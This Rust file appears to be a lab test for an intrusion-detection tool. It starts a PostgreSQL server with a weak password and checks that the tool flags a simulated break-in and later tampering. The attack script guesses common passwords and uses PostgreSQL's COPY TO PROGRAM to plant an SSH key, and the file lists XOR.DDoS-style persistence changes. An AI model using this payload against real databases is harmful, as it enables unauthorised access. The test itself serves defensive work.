//! The break-in: a database with a weak password listens on a public address, and malware then makes itself at home.
//!
//! Nothing here is harmful: a "replaced" program gets one more byte, and the planted files do nothing.

use std::time::{Duration, Instant};

use anyhow::{Context as _, ensure};

use super::inbox::Inbox;
use super::{ATTACKER, HostLab, WITHIN, succeeded};

const DATABASE: &str = r#"
programs=$(ls -dv /usr/lib/postgresql/*/bin | tail -n 1)
install -d -o postgres /run/database
echo postgres > /run/password
as="setpriv --reuid=postgres --regid=postgres --clear-groups"
$as $programs/initdb --no-sync --auth=scram-sha-256 --pwfile=/run/password /run/database
echo 'host all all all scram-sha-256' >> /run/database/pg_hba.conf
exec $as --pdeathsig KILL $programs/postgres -D /run/database -k /run/database -h '*' -p 5432 -c shared_buffers=8MB \
    -c dynamic_shared_memory_type=mmap"#;

/// Precedes each change. `alter` changes a program that may be running.
const PREPARE: &str = r#"mkdir -p /etc/cron.hourly /etc/init.d /etc/rc3.d /etc/ufw
alter() { cp -p "$1" /run/new; echo >> /run/new; rm "$1"; mv /run/new "$1"; }"#;

/// What XOR.DDoS and its relatives change: a name, a script, and a part of the path. Each can be repeated.
pub const CHANGES: [(&str, &str, &str); 10] = [
    (
        "a key in `authorized_keys`",
        "rm -f /run/k*; ssh-keygen -qN '' -f /run/k -t ed25519; cat /run/k.pub >> ~/.ssh/authorized_keys",
        "root/.ssh/authorized_keys",
    ),
    ("sshd", "alter /usr/sbin/sshd", "/usr/sbin/sshd"),
    ("a PAM module", "alter /lib/*/security/pam_unix.so", "security/pam_unix.so"),
    ("libkeyutils", "alter $(realpath /lib/*/libkeyutils.so.1)", "libkeyutils.so.1"),
    ("ps", "alter /bin/ps", "/usr/bin/ps"),
    (
        "a cron job",
        "echo '# */3 * * * * root gcc.sh' | tee -a /etc/crontab >> /etc/cron.hourly/gcc.sh",
        "/etc/cron.hourly/gcc.sh",
    ),
    (
        "an init script",
        "echo '#' >> /etc/init.d/qwzkjxhvbn; ln -sf ../init.d/qwzkjxhvbn /etc/rc3.d/S90qwzkjxhvbn",
        "/etc/init.d/qwzkjxhvbn",
    ),
    ("a systemd unit", "echo '#' >> /etc/systemd/system/linux.service", "/etc/systemd/system/linux.service"),
    ("a shell profile", "echo '#' >> /etc/profile.d/linux.sh", "/etc/profile.d/linux.sh"),
    (
        "ufw's rules",
        "echo '-A ufw-user-input -p tcp --dport 22 -j DROP' >> /etc/ufw/user.rules",
        "/etc/ufw/user.rules",
    ),
];

/// A tool's name, what records its baseline, and what checks it. Both have Debian's settings.
pub const RIVALS: [(&str, &str, &str); 2] = [
    ("aide", "aideinit --yes --force", "aide --config /etc/aide/aide.conf --check || true"),
    ("rkhunter", "rkhunter --propupd", "rkhunter --check --skip-keypress --report-warnings-only || true"),
];

/// Tries the way in on the holder, with the default firewall and without one. Returns the holder.
pub fn enter(lab: &mut HostLab) -> anyhow::Result<usize> {
    let victim = lab.mesh.stage.until_served()?;
    let (name, database) = (lab.mesh.stage.player(victim)?.name.clone(), lab.address(victim, 5432)?);
    lab.serve(victim, DATABASE)?;
    let end = Instant::now() + WITHIN;
    while lab.at(ATTACKER, &format!("pg_isready -h {} -p 5432", database.ip())).is_err() {
        ensure!(Instant::now() < end, "the database does not start");
    }
    let doctor = lab.stead("doctor")?.text;
    ensure!(doctor.contains(&format!("{name} lets everybody connect to port 5432 (PostgreSQL)")), "{doctor}");
    let attack = format!(
        r#"[ -e stolen ] || ssh-keygen -qN '' -t ed25519 -f stolen
        for password in 123456 admin postgres; do
            PGPASSWORD=$password PGCONNECT_TIMEOUT=2 psql -h {} -p 5432 -U postgres -c "copy (select '$(cat stolen.pub)') to program
                'mkdir -p ~postgres/.ssh; cat >> ~postgres/.ssh/authorized_keys'" && break
        done
        {} id -un"#,
        database.ip(),
        lab.ssh("stolen", "postgres", victim)?
    );
    succeeded(lab.apply("[firewall]")?)?;
    let refused = lab.at(ATTACKER, &attack).err().context("the attacker got in through the firewall")?;
    ensure!(refused.to_string().contains("timeout expired"), "{refused}");
    ensure!(!lab.stead("doctor")?.text.contains("5432"));

    let mut inbox = Inbox::open(lab)?;
    inbox.subscribe(lab)?;
    lab.until("the firewall is gone", |status| status.own.firewall.is_none())?;
    lab.at(ATTACKER, &attack)?;
    inbox.until(lab, "/var/lib/postgresql/.ssh/authorized_keys key SHA256:")?;
    lab.mesh.stage.until("another server serves and leads", WITHIN, |stage| {
        [stage.holder()?, stage.leader()?].iter().all(|i| *i != victim).then_some(())
    })?;
    let inspected = succeeded(lab.stead(&format!("inspect {name}"))?)?;
    ensure!(
        ["authorized_keys key", ":5432", "bin/postgres"].iter().all(|text| inspected.contains(text)),
        "{inspected}"
    );
    succeeded(lab.stead(&format!("accept {name} --yes"))?)?;
    Ok(victim)
}

/// Makes each change on a server. Returns the times until the operator was notified, who then accepts it.
pub fn stay(lab: &mut HostLab, victim: usize) -> anyhow::Result<Vec<Duration>> {
    let (mut inbox, name) = (Inbox::open(lab)?, lab.mesh.stage.player(victim)?.name.clone());
    let change = |(_, script, path): &(&str, &str, &str)| {
        inbox.subscribe(lab)?;
        let begun = Instant::now();
        lab.on(victim, &format!("{PREPARE}\n{script}"))?;
        inbox.until(lab, path)?;
        let took = begun.elapsed();
        succeeded(lab.stead(&format!("accept {name} --yes"))?)?;
        lab.until("nothing differs", |status| {
            status.state.integrity_in(&status.own).is_some_and(|seen| seen.count == 0)
        })?;
        Ok(took)
    };
    CHANGES.iter().map(change).collect()
}
